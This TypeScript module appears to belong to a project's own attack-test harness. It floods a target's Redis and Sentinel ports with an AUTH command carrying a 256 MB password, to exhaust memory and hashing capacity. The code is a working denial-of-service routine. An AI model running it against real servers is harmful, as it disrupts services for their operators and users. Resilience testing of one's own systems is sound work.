import { setTimeout as pause } from 'node:timers/promises'
import { REDIS_PORT, SENTINEL_PORT } from '../../../src/store/client/constants.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

const PASSWORD_BYTES = 256 << 20
const CHUNK = 'x'.repeat(1 << 20)

/** Sends AUTH with a 256 MB password, which the master and its Sentinel would have to hash. */
export async function runLongPassword(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const [host = ''] = servers
  for (const port of [REDIS_PORT, SENTINEL_PORT]) {
    sockets.open(host, port, true, (socket) => {
      socket.write(`*2\r\n$4\r\nAUTH\r\n$${PASSWORD_BYTES}\r\n`)
      for (let sent = 0; sent < PASSWORD_BYTES; sent += CHUNK.length) socket.write(CHUNK)
      socket.write('\r\n')
    })
  }
  while (!sockets.isExpired) await pause(100)
}
